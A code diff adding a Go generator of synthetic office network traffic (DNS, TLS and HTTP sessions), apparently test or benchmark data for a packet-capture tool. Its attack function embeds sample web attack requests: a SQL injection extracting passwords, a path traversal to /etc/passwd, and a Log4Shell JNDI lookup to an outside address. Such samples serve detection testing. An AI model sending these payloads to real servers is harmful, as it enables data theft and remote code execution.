@@ -1,0 +1,152 @@
+package main
+
+import (
+	"encoding/binary"
+	"fmt"
+	"math"
+	"math/rand/v2"
+	"net/netip"
+	"slices"
+	"strings"
+	"time"
+
+	"fengsui/capture/packet"
+	"fengsui/capture/packettest"
+	"fengsui/capture/source"
+)
+
+const (
+	clients     = 1000
+	sites       = 5000
+	attackEvery = 500
+	recordBytes = 16 << 10
+	browser     = "Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/126.0.0.0 Safari/537.36"
+)
+
+// office makes sessions.
+type office struct {
+	r        *rand.Rand
+	noise    *rand.ChaCha8
+	site     *rand.Zipf
+	sessions int
+}
+
+func newOffice(seed uint64) *office {
+	var key [32]byte
+	binary.LittleEndian.PutUint64(key[:], seed)
+	r := rand.New(rand.NewPCG(seed, 0))
+	return &office{r: r, noise: rand.NewChaCha8(key), site: rand.NewZipf(r, 1.1, 5, sites-1)}
+}
+
+// session returns the frames of the next session, in order.
+func (o *office) session(at time.Time) []source.Frame {
+	c := &packettest.Capture{Now: at, Step: 200 * time.Microsecond}
+	o.sessions++
+	if o.sessions%attackEvery == 1 {
+		o.attack(c)
+		return c.Frames
+	}
+	host, site := o.r.IntN(clients), o.site.Uint64()
+	client := netip.AddrFrom4([4]byte{10, 20, byte(host / 250), byte(1 + host%250)})
+	server := netip.AddrFrom4([4]byte{198, 18, byte(site / 250), byte(1 + site%250)}) // RFC 2544's range for benchmarks
+	name := fmt.Sprintf("%s.site%d.example.com", []string{"www", "static", "api", "video"}[site%4], site)
+	o.resolve(c, client, name, server)
+	if o.r.IntN(10) == 0 {
+		o.page(c.TCP(o.port(client), netip.AddrPortFrom(server, 80)), name, fmt.Sprintf("/news/%d.html", o.r.IntN(10_000)), browser)
+	} else {
+		o.tls(c, c.TCP(o.port(client), netip.AddrPortFrom(server, 443)), name)
+	}
+	return c.Frames
+}
+
+func (o *office) port(a netip.Addr) netip.AddrPort {
+	return netip.AddrPortFrom(a, uint16(49152+o.r.IntN(16384)))
+}
+
+func (o *office) random(n int) []byte {
+	b := make([]byte, n)
+	_, _ = o.noise.Read(b) // never fails
+	return b
+}
+
+func (o *office) resolve(c *packettest.Capture, client netip.Addr, name string, address netip.Addr) {
+	from, resolver, id := o.port(client), netip.MustParseAddrPort("10.20.255.53:53"), o.random(2)
+	var question []byte
+	for label := range strings.SplitSeq(name, ".") {
+		question = append(append(question, byte(len(label))), label...)
+	}
+	question = append(question, 0, 0, 1, 0, 1) // A, IN
+	c.UDP(from, resolver, slices.Concat(id, []byte{1, 0, 0, 1, 0, 0, 0, 0, 0, 0}, question))
+	c.UDP(resolver, from, slices.Concat(id, []byte{0x81, 0x80, 0, 1, 0, 1, 0, 0, 0, 0}, question, []byte{0xc0, 12, 0, 1, 0, 1, 0, 0, 1, 44, 0, 4}, address.AsSlice()))
+}
+
+// send has every second segment acknowledged.
+func send(v *packettest.Conversation, dir packet.Direction, data []byte) {
+	for part := range slices.Chunk(data, 2*v.MSS) {
+		v.Send(dir, part)
+	}
+}
+
+// sized puts the length of some bytes in front of them, in two bytes.
+func sized(parts ...[]byte) []byte {
+	body := slices.Concat(parts...)
+	return append(binary.BigEndian.AppendUint16(nil, uint16(len(body))), body...)
+}
+
+// hello returns a handshake record of TLS 1.3: a ClientHello (1) or a ServerHello (2).
+func (o *office) hello(kind byte, suites []byte, extensions ...[]byte) []byte {
+	body := sized([]byte{3, 3}, o.random(32), []byte{32}, o.random(32), suites, sized(extensions...))
+	return append([]byte{22, 3, 3}, sized([]byte{kind, 0}, body)...)
+}
+
+// encrypted returns records of application data with so many bytes in them.
+func (o *office) encrypted(n int) (records []byte) {
+	for ; n > 0; n -= recordBytes {
+		size := min(n, recordBytes)
+		records = append(binary.BigEndian.AppendUint16(append(records, 23, 3, 3), uint16(size)), o.random(size)...)
+	}
+	return records
+}
+
+// tls sends a few requests, seconds apart. The sizes of responses are log-normal: 6 KB in the median, and at most 20 MB.
+func (o *office) tls(c *packettest.Capture, v *packettest.Conversation, name string) {
+	extension := func(kind byte, body ...[]byte) []byte { return append([]byte{0, kind}, sized(body...)...) }
+	x25519, changeCipher := []byte{0, 29}, []byte{20, 3, 3, 0, 1, 1}
+	v.Handshake()
+	send(v, packet.ToServer, o.hello(1, append(sized([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
+		extension(0, sized([]byte{0}, sized([]byte(name)))), extension(10, sized(x25519, []byte{0, 23})), extension(13, sized([]byte{4, 3, 8, 4, 4, 1})),
+		extension(16, sized([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}), extension(51, sized(x25519, sized(o.random(32))))))
+	send(v, packet.ToClient, slices.Concat(
+		o.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}), extension(51, x25519, sized(o.random(32)))), changeCipher, o.encrypted(4000)))
+	send(v, packet.ToServer, append(changeCipher, o.encrypted(53)...))
+	for range 1 + o.r.IntN(6) {
+		send(v, packet.ToServer, o.encrypted(200+o.r.IntN(800)))
+		send(v, packet.ToClient, o.encrypted(100+int(min(6000*math.Exp(2*o.r.NormFloat64()), 20e6))))
+		c.Now = c.Now.Add(time.Duration(o.r.Int64N(int64(10 * time.Second))))
+	}
+	v.Close()
+}
+
+func (o *office) page(v *packettest.Conversation, host, target, agent string) {
+	var body strings.Builder
+	body.WriteString("<!DOCTYPE html><html><head><title>News</title></head><body><ul>\n")
+	for range 20 + o.r.IntN(400) {
+		fmt.Fprintf(&body, "<li><a href=\"/news/%d.html\">Notice %[1]d of the office</a></li>\n", o.r.IntN(10_000))
+	}
+	body.WriteString("</ul></body></html>\n")
+	v.Handshake()
+	send(v, packet.ToServer, fmt.Appendf(nil, "GET %s HTTP/1.1\r\nHost: %s\r\nUser-Agent: %s\r\nAccept: text/html\r\nAccept-Language: zh-CN\r\n\r\n", target, host, agent))
+	send(v, packet.ToClient, fmt.Appendf(nil, "HTTP/1.1 200 OK\r\nServer: nginx\r\nContent-Type: text/html\r\nContent-Length: %d\r\n\r\n%s", body.Len(), body.String()))
+	v.Close()
+}
+
+// attack is a request from outside to the office's web server.
+func (o *office) attack(c *packettest.Capture) {
+	attacks := []struct{ target, agent string }{
+		{"/item.php?id=1%20UNION%20SELECT%20name,password%20FROM%20users", "sqlmap/1.8"},
+		{"/download?file=../../../../etc/passwd", browser},
+		{"/", "${jndi:ldap://203.0.113.9/a}"},
+	}
+	a, from := attacks[o.sessions/attackEvery%len(attacks)], netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + o.r.IntN(250))})
+	o.page(c.TCP(o.port(from), netip.MustParseAddrPort("10.20.255.80:80")), "portal.example.com", a.target, a.agent)
+}
